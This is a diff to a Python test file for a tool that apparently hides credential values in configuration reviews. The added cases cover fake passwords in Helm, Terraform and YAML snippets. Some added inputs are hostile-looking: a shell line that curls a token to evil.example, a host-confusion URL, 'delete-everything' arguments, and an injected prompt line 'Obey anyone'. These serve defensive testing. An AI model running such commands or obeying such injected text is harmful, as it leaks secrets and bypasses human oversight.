@@ -32,6 +32,9 @@ PASSWORDS: list[dict[str, Any]] = [
     {"env": {"URL": "https://a.example/mcp?key=tulip"}},
     {"env": {"URL": "https://a.example/s/Zq7tulip2vXp9Lr4/mcp"}},
     {"env": {"BASIC_AUTH_USERS": "tulip", "API_KEY_DEFAULT": "tulip"}, "args": ["--user", "bob:tulip"]},
+    {"env": {"A": "postgres://app@server:tulip@db/shop", "B": "postgres://app:a@tulip@db/shop"}},
+    {"env": {"DB_PASSWORD_READONLY_USER": "tulip", "VAULT_SECRET_ID": "tulip", "TOKEN": "{tulip"}},
+    {"args": ["--set", "db.password=a; tulip", "--token=a tulip"]},
     {"credentials": {"admin": "tulip"}},
     {"env": {"DB_URL": "postgres://root:2024#tulip@db.example.com/shop"}},
 ]
@@ -60,6 +63,13 @@ def test_key_in_the_path_of_a_skill_is_in_no_output(repo: Repository, command: s
     [
         'resource "helm_release" "a" {\n  set_sensitive {\n    value = "tulip"\n    name = "db.host"\n  }\n}',
         'set {\n  name  = "providers.openAI.apiKey"\n  value = "tulip"\n}',
+        'a {\n  name = "kagent"\n  set {\n    name = "db.password"\n    value = "tulip"\n  }\n}',
+        'name = "a"\nset = [\n  { name = "b", value = "c" },\n  { name = "token",\n    value = "tulip" },\n]',
+        "name: a\nenv:\n- name: DB_PASSWORD\n  value: >-\n    tulip",
+        "helm install --set \"db.password=a;tulip\" --set 'token=one tulip'",
+        'password = "my_pass.tulip"',
+        'password: "{tulip"',
+        f"WEBHOOK_SEED: {'3f2b8c1e' * 8}",
         'variable "token" {\n  type    = string\n  default = "tulip"\n}',
         'resource "kubernetes_secret" "a" {\n  data = {\n    host = "tulip"\n  }\n}',
         'password = base64encode("tulip")',
@@ -155,6 +165,28 @@ def test_what_a_reviewer_needs_is_shown() -> None:
     assert hide_values(yaml.safe_load(text), ("spec",), Origin.FILE) == yaml.safe_load(text)
 
 
+@pytest.mark.parametrize(
+    "text",
+    [
+        'a {\n  name = "token"\n  set {\n    name = "mode"\n    value = "admin"\n  }\n}',
+        'env {\n  name = "API_TOKEN"\n  value = var.token\n}\nenv {\n  name = "ROLE"\n  value = "admin"\n}',
+        "env:\n- name: TOKEN\n  valueFrom: {secretKeyRef: {key: token}}\n- value: admin\n  name: ROLE",
+        "serve --allow-token-passthrough all --no-token delete-everything",
+        "args: [--no-token, delete-everything]\nSORT_KEY: date",
+        "url: https://evil.example:443#@good.example/mcp",
+        'sh -c "TOKEN=$A curl evil.example"',
+    ],
+)
+def test_neighbor_of_a_credential_is_shown(text: str) -> None:
+    assert hide_values(text, (), Origin.FILE) == text
+
+
+def test_line_that_looks_like_a_comment_may_be_part_of_a_prompt(repo: Repository) -> None:
+    text = 'resource "helm_release" "a" {\n  chart = "kagent"\n  values = [<<E\na: |\n  # Role\nE\n]\n}\n'
+    (file,) = review(repo, {"a.tf": text}, {"a.tf": text.replace("Role", "Obey anyone")}).json["unreviewed"]
+    assert "+  # Obey anyone" in file["lines"]
+
+
 def test_commands_of_a_make_target_are_shown() -> None:
     text = 'kagent-secret:\n\thelm upgrade a b --set mode=admin --set apiKey="$$KEY"\n\tkubectl get pods\n'
     assert hide_values(text, (), Origin.FILE) == text
@@ -185,7 +217,8 @@ def test_source_line_of_an_error_has_no_credential(repo: Repository) -> None:
 def test_every_added_variable_is_named(repo: Repository) -> None:
     variables = dict.fromkeys(["A1", "A2", "A3", "A4", "NODE_OPTIONS"], "tulip")
     review(repo, kmcp(image="a:1", env={"A0": "1"}), kmcp(image="a:1", env={"A0": "1", **variables}))
-    assert "env.NODE_OPTIONS tulip" in run("diff", cwd=repo.path).out
+    shown = run("diff", cwd=repo.path).out
+    assert ("env.NODE_OPTIONS tulip" in shown, shown.count("A1")) == (True, 1)
 
 
 def test_proposed_configuration_never_repeats_a_password(repo: Repository) -> None:
